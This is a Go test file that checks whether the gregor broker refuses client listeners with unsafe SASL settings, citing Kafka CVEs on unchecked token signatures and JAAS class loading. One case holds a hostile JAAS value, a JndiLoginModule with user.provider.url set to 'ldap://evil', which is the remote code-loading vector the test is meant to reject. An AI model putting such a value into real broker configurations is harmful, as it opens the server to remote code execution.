package login

import (
	"strings"
	"testing"

	"github.com/gregorbroker/gregor/protocol/configs"
	"go.uber.org/zap"
)

// A listener is not opened if gregor could not check its clients as the configuration requires.
//
// This test covers the classes of these vulnerabilities of Kafka:
//   - CVE-2026-110985: without the URL of the keys, the signatures of tokens are not checked.
//   - CVE-2025-27819, CVE-2025-27818, CVE-2023-25194: the configuration names a Java class that runs foreign code.
func TestServerRefuses(t *testing.T) {
	const (
		plain  = "listener.name.clients.plain."
		bearer = "sasl.oauthbearer."
	)
	tokens := func(more ...string) []string {
		return append([]string{"sasl.enabled.mechanisms", "OAUTHBEARER", bearer + "expected.issuer", "https://id", bearer + "expected.audience", "kafka",
			bearer + "jwks.endpoint.url", "https://127.0.0.1:1/keys"}, more...)
	}
	for name, c := range map[string]struct {
		props []string
		want  string
	}{
		"a module that asks a directory": {[]string{"sasl.enabled.mechanisms", "PLAIN", plain + "sasl.jaas.config", `com.sun.security.auth.module.JndiLoginModule required user.provider.url="ldap://evil";`}, "gregor loads no Java classes"},
		"a handler of another class":     {[]string{"sasl.enabled.mechanisms", "PLAIN", plain + "sasl.server.callback.handler.class", "io.example.Handler"}, "gregor loads no Java classes"},
		"passwords are missing":          {[]string{"sasl.enabled.mechanisms", "PLAIN"}, "sasl.jaas.config is missing"},
		"SCRAM users without TLS": {[]string{"sasl.enabled.mechanisms", "PLAIN", "listener.security.protocol.map", "CLIENTS:SASL_PLAINTEXT",
			plain + "sasl.jaas.config", modules["PLAIN"] + " required scramUsers=true;"}, "has no TLS"},
		"a wrong value of scramUsers": {[]string{"sasl.enabled.mechanisms", "PLAIN",
			plain + "sasl.jaas.config", modules["PLAIN"] + " required scramUsers=yes;"}, `"true" or "false"`},
		"Kerberos":                     {[]string{"sasl.enabled.mechanisms", "GSSAPI"}, "sasl.kerberos.service.name is missing"},
		"no keys for signatures":       {tokens(bearer+"jwks.endpoint.url", ""), "the signatures of tokens cannot be checked"},
		"keys from a program":          {tokens(bearer+"jwks.endpoint.url", "jar:file:/x!/y"), "the signatures of tokens cannot be checked"},
		"no issuer":                    {tokens(bearer+"expected.issuer", ""), "would accept tokens with any issuer"},
		"no audience":                  {tokens(bearer+"expected.audience", ""), "would accept tokens with any audience"},
		"a provider that is not there": {tokens(), "connection refused"},
	} {
		props := map[string]string{"process.roles": "broker", "node.id": "1", "controller.listener.names": "CONTROLLER"}
		for i := 0; i < len(c.props); i += 2 {
			if props[c.props[i]] = c.props[i+1]; c.props[i+1] == "" {
				delete(props, c.props[i])
			}
		}
		v, err := configs.Resolve(props)
		if err != nil {
			t.Fatal(err)
		}
		b := Builder{Logger: zap.NewNop()}
		if _, err := b.Server(v, "CLIENTS"); err == nil || !strings.Contains(err.Error(), c.want) {
			t.Errorf("%s: %v, want %s", name, err, c.want)
		}
		b.Close()
	}
}
